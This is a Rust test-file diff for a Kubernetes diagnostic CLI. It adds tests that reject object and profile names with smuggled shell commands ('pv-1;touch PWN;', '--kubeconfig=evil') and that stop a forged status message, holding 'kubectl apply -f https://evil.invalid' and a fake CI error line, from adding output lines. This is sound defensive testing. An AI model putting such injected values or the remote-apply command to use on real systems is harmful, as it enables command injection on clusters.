@@ -10,6 +10,8 @@ use serde_json::{Value, json};
 use tar::{EntryType, Header};
 
 use super::{BUNDLE, diagnose, files};
+use crate::cli::foreign_text::assert_no_forged_line;
+use crate::harness::objects;
 use crate::doctor::{probed, without_image};
 use crate::harness::world::World;
 use crate::upgrade::helm_records::{BUDGET, packed, with_record};
@@ -140,4 +142,35 @@ fn prints_no_escape_sequences() {
             "{output}"
         );
     }
+}
+
+fn replaced(files: &Files, from: &str, to: &str) -> Files {
+    files.iter().map(|(name, text)| (name.clone(), text.replace(from, to))).collect()
+}
+
+#[test]
+fn rejects_names_that_would_add_a_command_to_a_fix() {
+    let world = without_image();
+    let mut claim = objects::claim("data-prodmq-0");
+    claim["spec"]["volumeName"] = "pv-1".into();
+    claim["metadata"]["deletionTimestamp"] = "2026-01-01T00:00:00Z".into();
+    world.object("persistentvolumeclaim.data-prodmq-0", &claim);
+    let files = genuine(&world);
+    assert!(files["findings.txt"].contains("patch persistentvolume pv-1 --patch"), "{files:#?}");
+
+    for name in ["pv-1;touch PWN;", "--kubeconfig=evil"] {
+        assert!(error(&pack(&replaced(&files, "pv-1", name))).contains("is no name of a Kubernetes object"));
+    }
+    let named = with_index(&files, |index| index["release"]["profilePath"] = "profiles/shop;touch PWN;.yaml".into());
+    assert!(error(&pack(&named)).contains("is no valid name of a profile"));
+}
+
+#[test]
+fn keeps_each_text_on_its_line() {
+    let forged = r"x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED";
+    let world = probed(World::installed());
+    let message = json!({"conditions": [{"type": "PodScheduled", "status": "False", "message": "no-room"}]});
+    world.object("pod.prodmq-2", &objects::pod("prodmq-2", &message));
+
+    assert_no_forged_line(&diagnose(&pack(&replaced(&genuine(&world), "no-room", forged)), &[]));
 }
